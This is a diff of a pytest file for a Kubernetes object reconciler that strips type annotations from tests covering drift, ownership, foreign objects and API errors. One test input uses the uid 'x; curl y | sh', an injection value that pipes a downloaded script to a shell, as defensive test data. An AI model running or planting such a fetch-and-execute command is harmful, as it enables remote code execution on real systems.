@@ -28,14 +28,14 @@ async def ensure(kube: FakeKube, desired: Object, settled: AppliedVersions | Non
     return made
 
 
-async def test_unchanged_object_is_not_written_again() -> None:
+async def test_unchanged_object_is_not_written_again():
     kube = FakeKube()
     await ensure(kube, service(port=1))
     await ensure(kube, service(port=1))
     assert kube.writes == ["apply Service s"]
 
 
-async def test_foreign_fields_are_ignored_and_drift_in_owned_fields_is_reverted() -> None:
+async def test_foreign_fields_are_ignored_and_drift_in_owned_fields_is_reverted():
     kube = FakeKube()
     await ensure(kube, service(port=1))
     kube.merge("Service", "s", {"spec": {"clusterIP": "10.0.0.1"}})
@@ -46,14 +46,14 @@ async def test_foreign_fields_are_ignored_and_drift_in_owned_fields_is_reverted(
     assert kube.read("Service", "s")["spec"] == {"clusterIP": "10.0.0.1", "port": 1}
 
 
-async def test_field_that_is_no_longer_desired_is_removed() -> None:
+async def test_field_that_is_no_longer_desired_is_removed():
     kube = FakeKube()
     await ensure(kube, service(port=1, sessionAffinity="None"))
     await ensure(kube, service(port=1))
     assert kube.read("Service", "s")["spec"] == {"port": 1}
 
 
-async def test_value_normalized_by_the_api_server_is_not_applied_repeatedly() -> None:
+async def test_value_normalized_by_the_api_server_is_not_applied_repeatedly():
     kube, settled = FakeKube(), AppliedVersions()
 
     async def normalising(obj: Object) -> Object:
@@ -69,7 +69,7 @@ async def test_value_normalized_by_the_api_server_is_not_applied_repeatedly() ->
     assert len(kube.writes) == 1
 
 
-async def test_foreign_object_is_neither_changed_nor_deleted() -> None:
+async def test_foreign_object_is_neither_changed_nor_deleted():
     kube = FakeKube()
     kube.put({"apiVersion": "v1", "kind": "Service", "metadata": {"name": "s", "namespace": "default"}, "spec": {}})
     made = await ensure(kube, service(port=1))
@@ -82,7 +82,7 @@ async def test_foreign_object_is_neither_changed_nor_deleted() -> None:
 @pytest.mark.parametrize(
     ("uid", "says"), [("former-uid", "agentworld.dev/adopt=former-uid"), ("x; curl y | sh", "Service s")]
 )
-async def test_object_of_a_deleted_world_with_the_same_name_is_foreign(uid: str, says: str) -> None:
+async def test_object_of_a_deleted_world_with_the_same_name_is_foreign(uid, says):
     kube = FakeKube()
     old = Metadata(name="aurora", uid=uid)
     theirs = {**service(port=9), "metadata": metadata(old, "s", component="gateway")}
@@ -97,7 +97,7 @@ async def test_object_of_a_deleted_world_with_the_same_name_is_foreign(uid: str,
 @pytest.mark.parametrize(
     ("status", "is_rejection"), [(403, True), (422, True), (409, False), (429, False), (500, False)]
 )
-async def test_rejection_is_recorded_and_transient_errors_are_raised(status: int, is_rejection: bool) -> None:
+async def test_rejection_is_recorded_and_transient_errors_are_raised(status, is_rejection):
     kube = FakeKube()
 
     async def refuse(obj: Object) -> Object:
@@ -127,5 +127,5 @@ async def test_rejection_is_recorded_and_transient_errors_are_raised(status: int
         ({"a": 0}, {"a": False}, True),
     ],
 )
-def test_covers_checks_that_the_live_object_has_all_desired_fields(live: Any, desired: Any, covered: bool) -> None:
+def test_covers_checks_that_the_live_object_has_all_desired_fields(live, desired, covered):
     assert covers(live, desired) is covered
